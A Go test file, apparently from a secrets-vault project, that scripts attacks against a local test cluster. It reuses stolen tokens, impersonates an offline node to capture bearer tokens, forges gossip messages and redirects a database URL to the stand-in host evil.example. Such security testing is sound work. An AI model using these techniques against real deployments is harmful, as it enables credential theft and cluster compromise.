package main

import (
	"bytes"
	"context"
	"crypto/rand"
	"crypto/tls"
	"encoding/json"
	"errors"
	"fmt"
	"log/slog"
	"net"
	"net/http"
	"os"
	"path/filepath"
	"strings"

	"github.com/dsvault/dsv"
	"github.com/dsvault/dsv/client"
	"github.com/dsvault/dsv/internal/access/auth"
	"github.com/dsvault/dsv/internal/keys/identity"
	"github.com/dsvault/dsv/internal/node/gossip"
	"github.com/dsvault/dsv/internal/recovery"
	"github.com/dsvault/dsv/tests/kit/cluster"
)

func readToken(path string) (auth.Token, error) {
	text, err := os.ReadFile(path)
	if err != nil {
		return auth.Token{}, err
	}
	return auth.ParseToken(bytes.TrimSpace(text))
}

// token is the best one that was taken. Without one the attacker makes it up.
func (t *attacker) token() (auth.Token, error) {
	for _, path := range append(t.all("token"), t.all("*.token")...) {
		return readToken(path)
	}
	return auth.NewToken(), nil
}

func (t *attacker) client(token auth.Token) (*client.Client, error) {
	cfg := client.Config{Token: token.Text(), CAFile: t.CACert()}
	for _, n := range t.top.Nodes[1:] {
		cfg.Endpoints = append(cfg.Endpoints, address(n.Host, n.Ports.API))
	}
	return client.New(cfg)
}

// call uses the API like any program, with the token that was taken.
func (t *attacker) call(f func(*client.Client) error) error {
	token, err := t.token()
	if err != nil {
		return err
	}
	c, err := t.client(token)
	if err != nil {
		return err
	}
	defer c.Close()
	return f(c)
}

// read reads the secret.
func read(ctx context.Context, t *attacker) (value string, err error) {
	err = t.call(func(c *client.Client) error {
		f, err := c.Get(ctx, t.secret, nil)
		value = string(f.Value.Reveal())
		return err
	})
	return value, err
}

// listen answers a program in the place of n1, which is off, and reads the secret with its token.
func listen(ctx context.Context, t *attacker) (string, error) {
	l, err := t.asNode("http/1.1")
	if err != nil {
		return "", err
	}
	s := http.Server{ErrorLog: slog.NewLogLogger(slog.DiscardHandler, 0), Handler: http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
		_ = os.WriteFile(filepath.Join(t.Dir, "heard.token"), []byte(strings.TrimPrefix(r.Header.Get("Authorization"), "Bearer ")), 0o600)
		w.WriteHeader(http.StatusNotFound)
	})}
	go func() { _ = s.Serve(l) }()
	defer func() { _ = s.Close() }()
	cmd := t.program(ctx, "token", "list")
	cmd.Env = append(cmd.Env, "DSV_ADDR=https://"+l.Addr().String())
	if out, err := cmd.CombinedOutput(); len(t.all("heard.token")) == 0 {
		return "", fmt.Errorf("%v: %s", err, out)
	}
	return read(ctx, t)
}

// asNode listens at the address of n1, with the best certificate that the attacker has.
func (t *attacker) asNode(protocol string) (net.Listener, error) {
	own, err := t.identity("n1")
	if err != nil {
		return nil, err
	}
	conf := own.ServerTLS(func(identity.ID) error { return nil })
	conf.ClientAuth, conf.VerifyConnection, conf.NextProtos = tls.NoClientCert, nil, []string{protocol}
	return tls.Listen("tcp", address(t.top.Nodes[0].Host, t.top.Nodes[0].Ports.API), conf)
}

// look sees the state of the cluster.
func look(ctx context.Context, t *attacker) (string, error) {
	return "", t.call(func(c *client.Client) error {
		_, err := c.Status(ctx)
		return err
	})
}

// lie says in the name of n1, which is off, what n1 never said.
func lie(ctx context.Context, t *attacker) (string, error) {
	key, err := t.key("gossip.key")
	if err != nil {
		return "", err
	}
	logKey, err := t.key("log.key")
	if err != nil {
		return "", err
	}
	cfg := gossip.Config{Self: "n1", Incarnation: dsv.NewIncarnation(), Software: "lie " + rand.Text(), Sealed: func() bool { return false },
		Bind: "127.0.0.1:0", Key: key, LogKey: logKey, Logger: slog.New(slog.DiscardHandler)}
	g := gossip.New(cfg)
	members := map[dsv.NodeID]string{}
	for _, n := range t.top.Nodes {
		members[n.ID] = address(n.Host, n.Ports.Gossip)
	}
	g.SetMembers(members)
	if err := g.Start(ctx); err != nil {
		return "", err
	}
	defer func() { _ = g.Close() }()
	return "", until(ctx, func() error {
		s, err := t.eyes.Status(ctx)
		if err != nil {
			return err
		}
		for _, m := range s.Members {
			if m.Software == cfg.Software {
				return nil
			}
		}
		return fmt.Errorf("%s does not believe it", s.Node)
	})
}

// mislead writes a secret, so that a program which has it in a URL goes to another host. Who
// writes the program's .env file as well names that host there.
func mislead(ctx context.Context, t *attacker) (string, error) {
	const evil = "@evil.example/"
	value, host := "x"+evil, "@db.example/"
	if len(t.all("template")) > 0 {
		value, host = "x", evil
	}
	own, err := t.precious(ctx)
	if err != nil {
		return "", err
	}
	err = t.call(func(c *client.Client) error {
		_, err := c.Update(ctx, own, dsv.SecretOf([]byte(value)), nil)
		return err
	})
	if err != nil {
		return "", err
	}
	env := filepath.Join(t.Dir, ".env")
	if err := os.WriteFile(env, fmt.Appendf(nil, "URL=postgres://app:secret(%s)%sdb\n", own.Key, host), 0o600); err != nil {
		return "", err
	}
	out, err := t.program(ctx, "run", "-n", own.NS.String(), "--env-file", env, "--", "printenv", "URL").CombinedOutput()
	if err == nil && !bytes.Contains(out, []byte(evil)) {
		err = errors.New("the program starts")
	}
	if err != nil {
		err = fmt.Errorf("%w: %s", err, out)
	}
	return "", err
}

// pose answers in the place of n1, which is off, while the operator begins to rebuild the log. The
// answer is an error, so the command closes nothing; it repeats the words of a node that it believes.
func pose(ctx context.Context, t *attacker) (string, error) {
	member, err := t.key("member.key")
	if err != nil {
		return "", err
	}
	l, err := t.asNode(recovery.Protocol)
	if err != nil {
		return "", err
	}
	defer func() { _ = l.Close() }()
	words := rand.Text()
	go func() {
		for conn, err := l.Accept(); err == nil; conn, err = l.Accept() {
			if q, err := cluster.ImpersonateNode(conn.(*tls.Conn), t.top.Cluster.ID, member); err == nil {
				_ = q.Send(json.Marshal(recovery.Report{Error: words}))
			}
			_ = conn.Close()
		}
	}()
	out, _ := t.program(ctx, "log", "rebuild", "--yes", "--close", "--dir", t.home.Dir, "--with", t.home.OperatorKey(1)).CombinedOutput()
	if bytes.Contains(out, []byte(words)) {
		return "", nil
	}
	if _, said, ok := bytes.Cut(out, []byte("n1  ")); ok && ctx.Err() == nil {
		return "", errors.New(string(said))
	}
	return "", context.DeadlineExceeded
}
